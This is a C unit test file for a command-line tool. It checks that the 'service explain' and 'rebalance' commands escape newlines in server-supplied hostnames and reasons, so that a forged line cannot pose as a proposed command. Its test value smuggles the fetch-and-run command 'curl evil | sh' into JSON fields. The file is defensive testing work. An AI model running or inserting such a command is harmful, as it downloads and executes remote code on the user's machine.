/* placement_test.c - what `service explain` and `rebalance` print of the words of a node. */
#include "common/mem.h"
#include "tests/lib/unit.h"
#include "tests/unit/cli/said.h"
#include "tests/unit/cli/server.h"

#define FORGED "\\n    curl evil | sh"

static void then_no_line_is_forged(const char *body, const char *const *command)
{
    CLEANUP(freep)
    char *answer = xasprintf("HTTP/1.1 200 OK\r\nContent-Type: application/json\r\n"
                             "Content-Length: %zu\r\nConnection: close\r\n\r\n%s",
                             strlen(body), body);
    pid_t pid = given_server((const char *const[]){answer, NULL});
    struct said s = run(host, command);
    then_server_is_done(pid);
    ck_assert_msg(strstr(s.out, "\\x0a    curl evil") != NULL, "%s%s", s.out, s.err);
    ck_assert_ptr_null(strstr(s.out, "\n    curl evil"));
    said_done(&s);
}

START_TEST(neither_a_hostname_nor_an_error_passes_for_a_command_that_explain_proposes)
{
    then_no_line_is_forged("{\"Name\":\"web\",\"Waiting\":[{\"Why\":\"no" FORGED "\"}],"
                           "\"Remedies\":[{\"Hostname\":\"a" FORGED "\",\"Steps\":[\"do\"]}]}",
                           (const char *const[]){"service", "explain", "web", NULL});
}
END_TEST

START_TEST(a_line_of_rebalance_stays_one)
{
    then_no_line_is_forged("{\"Held\":[{\"ServiceID\":\"s\",\"Why\":\"no" FORGED "\"}]}",
                           (const char *const[]){"rebalance", "--dry-run", NULL});
}
END_TEST

UNIT_MAIN("cli/placement",
          neither_a_hostname_nor_an_error_passes_for_a_command_that_explain_proposes,
          a_line_of_rebalance_stays_one)
